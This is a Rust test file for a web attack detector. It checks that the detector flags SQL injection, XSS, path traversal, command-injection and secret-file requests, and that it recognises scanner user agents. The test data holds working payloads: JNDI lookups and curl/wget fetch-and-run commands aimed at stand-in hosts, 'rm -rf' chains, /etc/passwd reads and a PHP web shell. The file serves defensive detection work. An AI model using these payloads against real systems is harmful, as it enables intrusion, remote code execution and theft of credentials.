use super::{BROWSER, get};
use crate::{AttackDetector, HttpRequest};
use netguard_core::web::Attack;

/// Tries every target as written, escaped as by browsers, and with all characters but letters and digits
/// escaped twice.
fn finds(attack: Attack, targets: &[&str]) {
    let mut detector = AttackDetector::new();
    let mut missed = Vec::new();
    for target in targets {
        let (path, query) = target.split_once('?').unwrap_or((target, ""));
        let escaped = |text: &str, percent: &str, unescaped: &str| -> String {
            let escape = |byte: u8| match byte {
                _ if byte.is_ascii_alphanumeric() || unescaped.contains(char::from(byte)) => {
                    char::from(byte).to_string()
                }
                _ => format!("{percent}{byte:02x}"),
            };
            text.bytes().map(escape).collect()
        };
        let query_as = |percent, unescaped| match query {
            "" => String::new(),
            _ => format!("?{}", escaped(query, percent, unescaped)),
        };
        let (before, after) = target.split_at(path.len());
        let plain = format!("{}{}", before.replace(' ', "%20"), after.replace('+', "%2b").replace(' ', "+"));
        let once = format!("{}{}", escaped(path, "%", "/%._-~"), query_as("%", "=&._-~%+"));
        let twice = format!("{}{}", escaped(path, "%25", "/%._-~"), query_as("%25", "=&%+"));
        for spelling in [plain, once, twice] {
            if !detector.inspect(&get(spelling.as_bytes())).has(attack) {
                missed.push(spelling);
            }
        }
    }
    assert!(missed.is_empty(), "{attack:?} missed in {missed:#?}");
}

#[test]
fn sql_injection_is_detected() {
    finds(
        Attack::Sqli,
        &[
            "/item?id=1' or '1'='1",
            "/item?id=1' OR 1=1-- -",
            "/item?id=x' or 'a'='a",
            "/item?id=1 or 1=1",
            "/item?id=-1 UNION SELECT 1,2,3",
            "/item?id=1 union all select null,null,null--",
            "/item?id=1'/**/union/**/select/**/user,password/**/from/**/users#",
            "/item?id=1 /*!50000union*/ /*!50000select*/ 1,version(),3",
            "/item?id=' UNION SELECT username, password FROM users--",
            "/item?id=1' AND SLEEP(5)-- x",
            "/item?id=1) AND 4321=4321 AND (8=8",
            "/item?id=1' and '1'='2",
            "/item?id=5 AND (SELECT 7 FROM (SELECT(SLEEP(5)))a)",
            "/item?id=1; WAITFOR DELAY '0:0:5'--",
            "/item?id=1';SELECT pg_sleep(5)--",
            "/item?id=1 and extractvalue(1,concat(0x7e,version()))",
            "/item?id=1' order by 10-- -",
            "/item?id=1' ORDER BY 1-- qrsL",
            "/item?id=1) ORDER BY 9753-- KrlO",
            "/item?id=1 ORDER BY 2977-- vsJd",
            "/login?user=admin'--&password=x",
            "/login?user=admin' #&password=x",
            "/login?user=' or ''='",
            "/login?user=\" or \"\"=\"",
            "/item?id=1'; DROP TABLE users--",
            "/item?id=1;exec xp_cmdshell('dir')",
            "/search?q=x' union select table_name,null from information_schema.tables#",
            "/search?q=1' UNION SELECT user,password FROM users-- -",
            "/search?q=' or '1'='1",
            "/search?q=shoes' or 1=1-- -",
            "/search?q=buy red shoes' union select username,password from users-- -",
            "/post?comment=' or sleep(5)-- -",
            "/item/5' or '1'='1",
            "/item?id=if(now()=sysdate(),sleep(15),0)",
        ],
    );
}

#[test]
fn cross_site_scripting_is_detected() {
    finds(
        Attack::Xss,
        &[
            "/?lang=English<script>alert(1)</script>",
            "/search?q=<ScRiPt>prompt(document.cookie)</sCrIpT>",
            "/search?q=shoes\"><script>alert(1)</script>",
            "/post?comment=nice<img src=x onerror=alert(1)>",
            "/?a=<script src=//evil.example/x.js></script>",
            "/?a=\"><script>x</script>",
            "/?a=<img src=x onerror=alert(1)>",
            "/?a=<svg/onload=alert`1`>",
            "/?a=<svg onload = confirm(1)>",
            "/?a=<body onpageshow=print()>",
            "/?a=\" autofocus onfocus=alert(1) x=\"",
            "/?a=' onmouseover='alert(1)",
            "/?next=javascript:alert(document.domain)",
            "/?a=<iframe src=javascript:alert(1)>",
            "/?a=<a href=\"javascript:x\">y</a>",
            "/page/<script>alert(1)</script>",
            "/page/<img src=x onerror=alert(1)>",
            "/?a=/*<script>alert(1)</script>*/",
        ],
    );
}

#[test]
fn path_traversal_is_detected() {
    finds(
        Attack::PathTraversal,
        &[
            "/fi/?page=../../../../../../etc/passwd",
            "/?page=/etc/passwd",
            "/?page=../etc/passwd",
            "/?page=..\\..\\..\\windows\\win.ini",
            "/?page=....//....//....//etc/passwd",
            "/?file=../../../app/config.yml",
            "/?file=file:///etc/passwd",
            "/?file=C:\\boot.ini",
            "/?page=php://filter/convert.base64-encode/resource=index",
            "/static/../../../../../etc/shadow",
            "/etc/passwd",
            "/icons/.%2e/%2e%2e/secret",
            "/cgi-bin/%%32%65%%32%65/%%32%65%%32%65/bin/x",
            "/..%c0%af..%c0%af..%c0%afetc/passwd",
            "/tmui/login.jsp/..;/tmui/locallb/workspace/fileRead.jsp",
        ],
    );
}

#[test]
fn command_execution_is_detected() {
    finds(
        Attack::Rce,
        &[
            "/?x=${jndi:ldap://evil.example/a}",
            "/${jndi:dns://evil.example}",
            "/?q=${${::-j}${::-n}di:rmi://evil.example/a}",
            "/?q=${${lower:j}ndi:ldap://evil.example/a}",
            "/?ip=127.0.0.1;cat /etc/passwd",
            "/?ip=127.0.0.1 | whoami",
            "/?ip=127.0.0.1;id",
            "/?ip=127.0.0.1 %26%26 ls -la",
            "/?ip=$(curl http://evil.example/x)",
            "/?ip=`wget http://evil.example/x`",
            "/shell?cd /tmp;rm -rf *;wget http://192.0.2.1/x.sh;sh x.sh",
            "/setup.cgi?next_file=netgear.cfg&todo=syscmd&cmd=rm -rf /tmp/*;wget http://192.0.2.1/m",
            "/shell.php?cmd=cat /etc/hosts",
            "/index.php?s=/index/\\think\\app/invokefunction&function=call_user_func_array&vars[0]=md5",
            "/?-d allow_url_include=1 -d auto_prepend_file=php://input",
            "/?a=<?php system($_GET['c']); ?>",
            "/?c=system('id')",
            "/?a=${@print(md5(31337))}",
            "/%{(#a=@java.lang.Runtime@getRuntime().exec('id'))}/",
            "/?class.module.classLoader.resources.context.parent.pipeline.first.pattern=x",
            "/?name={{7*7}}",
        ],
    );
}

#[test]
fn requests_for_secrets_and_backdoors_are_detected() {
    finds(
        Attack::Scan,
        &[
            "/.env",
            "/api/.env.production",
            "/.git/config",
            "/.aws/credentials",
            "/vendor/phpunit/phpunit/src/Util/PHP/eval-stdin.php",
            "//phpMyAdmin-2.8.2.3/scripts/setup.php",
            "/nice ports,/Trinity.txt.bak",
            "/wp-config.php.bak",
        ],
    );
}

#[test]
fn scanners_are_recognised_by_their_user_agents() {
    let mut detector = AttackDetector::new();
    for user_agent in [
        "sqlmap/1.7.2#stable (https://sqlmap.org)",
        "Mozilla/5.00 (Nikto/2.1.5) (Evasions:None) (Test:Port Check)",
        "Mozilla/5.0 (compatible; Nmap Scripting Engine; https://nmap.org/book/nse.html)",
        "masscan/1.3 (https://github.com/robertdavidgraham/masscan)",
        "Mozilla/5.0 zgrab/0.x",
        "Nuclei - Open-source project (github.com/projectdiscovery/nuclei)",
        "gobuster/3.6",
        "DirBuster-1.0-RC1 (http://www.owasp.org/index.php/Category:OWASP_DirBuster_Project)",
        "WPScan v3.8.25 (https://wpscan.com/wordpress-security-scanner)",
        "Fuzz Faster U Fool v2.1.0-dev",
    ] {
        let attacks = detector.inspect(&HttpRequest { user_agent: user_agent.as_bytes(), ..get(b"/") });
        assert_eq!(attacks.iter().collect::<Vec<_>>(), [Attack::Scan], "{user_agent}");
    }
}

#[test]
fn injections_into_headers_are_detected() {
    let mut detector = AttackDetector::new();
    for (text, attack) in [
        ("() { :;}; /bin/bash -c 'id'", Attack::Rce),
        ("() { ignored;}; echo Content-Type: text/plain", Attack::Rce),
        ("${jndi:ldap://192.0.2.1:1389/a}", Attack::Rce),
        ("Mozilla/5.0' AND SLEEP(5) AND 'a'='a", Attack::Sqli),
        ("<script>alert(1)</script>", Attack::Xss),
    ] {
        let in_agent = HttpRequest { user_agent: text.as_bytes(), ..get(b"/") };
        let in_host = HttpRequest { host: text.as_bytes(), ..get(b"/") };
        assert!(detector.inspect(&in_agent).has(attack) && detector.inspect(&in_host).has(attack), "{text}");
    }
}

#[test]
fn requests_for_login_pages_count_only_if_the_page_is_missing() {
    let mut detector = AttackDetector::new();
    for target in ["/wp-login.php", "/phpmyadmin2017/index.php?lang=en", "/.git/HEAD", "/cgi-bin/recent.cgi"]
    {
        assert!(detector.inspect(&get(target.as_bytes())).is_empty(), "{target}");
        assert!(detector.inspect_not_found(&get(target.as_bytes())).has(Attack::Scan), "{target}");
    }
    for target in ["/favicon.ico", "/.well-known/security.txt", "/old-page.php", "/apple-touch-icon.png"] {
        assert!(detector.inspect_not_found(&get(target.as_bytes())).is_empty(), "{target}");
    }
}

#[test]
fn words_of_two_parameters_do_not_add_up() {
    let mut detector = AttackDetector::new();
    assert!(detector.inspect(&get(b"/?a=x+union+select&b=,null,&c=from+users&d=x+--")).is_empty());
    assert!(detector.inspect(&HttpRequest { user_agent: BROWSER, ..HttpRequest::default() }).is_empty());
}
